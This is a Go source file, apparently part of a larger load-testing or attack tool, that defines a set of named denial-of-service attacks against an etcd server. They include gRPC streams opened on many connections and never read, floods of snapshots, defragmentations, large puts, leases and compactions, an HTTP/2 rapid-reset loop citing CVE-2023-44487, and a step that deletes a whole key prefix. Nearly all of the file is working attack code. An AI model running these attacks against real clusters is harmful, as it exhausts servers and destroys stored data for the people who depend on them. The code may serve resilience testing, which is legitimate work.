package main

import (
	"bytes"
	"context"
	"encoding/binary"
	"fmt"
	"net"
	"strings"
	"sync"
	"time"

	pb "go.etcd.io/etcd/api/v3/etcdserverpb"
	clientv3 "go.etcd.io/etcd/client/v3"
	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
	"google.golang.org/protobuf/proto"
)

// Duration of the attacks that do not end by themselves.
const length = 10 * time.Second

const (
	rangeMethod = "/etcdserverpb.KV/Range"
	watchMethod = "/etcdserverpb.Watch/Watch"
	connections = 60
)

// loads are attacks made of valid but expensive requests.
var loads = []attack{
	{name: "long-lists-untaken", run: untaken(rangeMethod, prefix("long/"), 20)},
	{name: "sorted-lists-untaken", run: untaken(rangeMethod, sorted(prefix("long/")), 20)},
	{name: "lists-of-many-untaken", run: untaken(rangeMethod, prefix("small/"), 20)},
	{name: "range-streams-untaken", run: untaken("/etcdserverpb.KV/RangeStream", prefix("long/"), 20)},
	{name: "snapshots-untaken", run: untaken("/etcdserverpb.Maintenance/Snapshot", nil, 20)},
	{name: "hashes", run: untaken("/etcdserverpb.Maintenance/HashKV", nil, 20)},
	{name: "defragmentations", run: untaken("/etcdserverpb.Maintenance/Defragment", nil, 5)},
	{name: "watches-untaken", run: untaken(watchMethod, &pb.WatchRequest{RequestUnion: &pb.WatchRequest_CreateRequest{
		CreateRequest: &pb.WatchCreateRequest{Key: []byte("long/"), RangeEnd: []byte("long0"), StartRevision: 2, PrevKv: true},
	}}, 20)},
	{name: "calls-reset-at-once", run: resetAtOnce},
	{name: "lists-repeated", run: inTime(20, func(ctx context.Context, c *clientv3.Client) {
		c.Get(ctx, "long/", clientv3.WithPrefix())
	})},
	{name: "reads-of-the-past", run: inTime(40, func(ctx context.Context, c *clientv3.Client) {
		c.Get(ctx, "", clientv3.WithPrefix(), clientv3.WithRev(2000), clientv3.WithLimit(1))
	})},
	{name: "wide-conditions", run: inTime(20, func(ctx context.Context, c *clientv3.Client) {
		var conditions []clientv3.Cmp
		for range 100 {
			conditions = append(conditions, clientv3.Compare(clientv3.Version("small/"), ">", 0).WithPrefix())
		}
		c.Txn(ctx).If(conditions...).Then(clientv3.OpPut("x", "1")).Commit()
	})},
	{name: "writes-that-read-much", run: inTime(4, func(ctx context.Context, c *clientv3.Client) {
		operations := []clientv3.Op{clientv3.OpPut("x", "1")}
		for range 100 {
			operations = append(operations, clientv3.OpGet("long/", clientv3.WithPrefix()))
		}
		c.Txn(ctx).Then(operations...).Commit()
	})},
	{name: "large-puts", run: inTime(100, func(ctx context.Context, c *clientv3.Client) {
		c.Put(ctx, fmt.Sprintf("large/%p", c), strings.Repeat("x", 1_500_000))
	})},
	{name: "leases-that-end-together", run: inTime(100, func(ctx context.Context, c *clientv3.Client) {
		c.Grant(ctx, 12)
	})},
	{name: "compactions", run: inTime(4, func(ctx context.Context, c *clientv3.Client) {
		if put, err := c.Put(ctx, "x", "1"); err == nil {
			c.Compact(ctx, put.Header.Revision)
		}
	})},
	{name: "silent-connections", run: silentConnections},
	{name: "everything-deleted", run: func(endpoint string) {
		c := connect(endpoint)
		defer c.Close()
		c.Delete(context.Background(), "small/", clientv3.WithPrefix())
	}},
}

// fill writes 2,000 large keys totalling 200 MB, plus 200,000 small keys.
func fill(endpoint string) {
	c := connect(endpoint)
	defer c.Close()
	must := func(err error) {
		if err != nil {
			panic(err)
		}
	}
	var writers sync.WaitGroup
	long := strings.Repeat("x", 100_000)
	for writer := range 8 {
		writers.Go(func() {
			for i := range 250 {
				_, err := c.Put(context.Background(), fmt.Sprintf("long/%d/%03d", writer, i), long)
				must(err)
			}
			for i := range 200 {
				var puts []clientv3.Op
				for j := range 125 {
					puts = append(puts, clientv3.OpPut(fmt.Sprintf("small/%d/%03d/%03d", writer, i, j), "a few bytes"))
				}
				_, err := c.Txn(context.Background()).Then(puts...).Commit()
				must(err)
			}
		})
	}
	writers.Wait()
}

func prefix(of string) *pb.RangeRequest {
	return &pb.RangeRequest{Key: []byte(of), RangeEnd: []byte(clientv3.GetPrefixRangeEnd(of))}
}

func sorted(request *pb.RangeRequest) *pb.RangeRequest {
	request.SortOrder, request.SortTarget = pb.RangeRequest_DESCEND, pb.RangeRequest_MOD
	return request
}

// inTime returns an attack in which the given number of clients repeat a call until the time is up.
func inTime(clients int, call func(context.Context, *clientv3.Client)) func(string) {
	return func(endpoint string) {
		ctx, cancel := context.WithTimeout(context.Background(), length)
		defer cancel()
		var running sync.WaitGroup
		for range clients {
			running.Go(func() {
				c := connect(endpoint)
				defer c.Close()
				for ctx.Err() == nil {
					call(ctx, c)
				}
			})
		}
		running.Wait()
	}
}

// untaken returns an attack that starts calls on many connections and never reads the responses.
func untaken(method string, request proto.Message, calls int) func(string) {
	message := encode(request)
	return func(endpoint string) {
		var open []net.Conn
		for range connections {
			c, framer, err := dial(endpoint)
			if err != nil {
				break
			}
			open = append(open, c)
			for number := range calls {
				if begin(framer, endpoint, method, uint32(2*number+1), message, method != watchMethod) != nil {
					break
				}
			}
		}
		time.Sleep(length)
		closeAll(open)
	}
}

// resetAtOnce starts calls and resets their streams at once (CVE-2023-44487).
func resetAtOnce(endpoint string) {
	until := time.Now().Add(length)
	request := encode(prefix("small/"))
	var running sync.WaitGroup
	for range 4 {
		running.Go(func() {
			for time.Now().Before(until) {
				c, framer, err := dial(endpoint)
				if err != nil {
					continue
				}
				c.SetDeadline(until)
				for stream := uint32(1); ; stream += 2 {
					if begin(framer, endpoint, rangeMethod, stream, request, true) != nil ||
						framer.WriteRSTStream(stream, http2.ErrCodeCancel) != nil {
						break
					}
				}
				c.Close()
			}
		})
	}
	running.Wait()
}

func silentConnections(endpoint string) {
	open := openMany(endpoint, idle)
	time.Sleep(time.Second)
	closeAll(open)
}

// dial opens an HTTP/2 connection with a flow-control window of 1 GiB.
func dial(endpoint string) (net.Conn, *http2.Framer, error) {
	c, err := net.Dial("tcp", endpoint)
	if err != nil {
		return nil, nil, err
	}
	framer := http2.NewFramer(c, c)
	if _, err = c.Write([]byte(http2.ClientPreface)); err == nil {
		err = framer.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: 1 << 30})
	}
	if err == nil {
		err = framer.WriteWindowUpdate(0, 1<<30)
	}
	return c, framer, err
}

// begin sends a request's headers and message. If ends is true, it then half-closes the stream.
func begin(framer *http2.Framer, endpoint, method string, stream uint32, message []byte, ends bool) error {
	fields := headers(endpoint, method)
	err := framer.WriteHeaders(http2.HeadersFrameParam{StreamID: stream, BlockFragment: fields, EndHeaders: true})
	// A frame contains at most 16 KiB.
	for err == nil && len(message) > 16_384 {
		err = framer.WriteData(stream, false, message[:16_384])
		message = message[16_384:]
	}
	if err != nil {
		return err
	}
	return framer.WriteData(stream, ends, message)
}

// headers returns the encoded headers of a gRPC request, followed by the fields in more.
func headers(endpoint, method string, more ...hpack.HeaderField) []byte {
	var encoded bytes.Buffer
	encoder := hpack.NewEncoder(&encoded)
	for _, field := range append([]hpack.HeaderField{
		{Name: ":method", Value: "POST"}, {Name: ":scheme", Value: "http"}, {Name: ":path", Value: method},
		{Name: ":authority", Value: endpoint}, {Name: "content-type", Value: "application/grpc"},
		{Name: "te", Value: "trailers"},
	}, more...) {
		encoder.WriteField(field)
	}
	return encoded.Bytes()
}

// encode returns a message in gRPC's wire format. A nil message is encoded as an empty one.
func encode(message proto.Message) []byte {
	if message == nil {
		return framed(nil)
	}
	encoded, err := proto.Marshal(message)
	if err != nil {
		panic(err)
	}
	return framed(encoded)
}

// framed prepends gRPC's length prefix to a message.
func framed(message []byte) []byte {
	return append(binary.BigEndian.AppendUint32([]byte{0}, uint32(len(message))), message...)
}
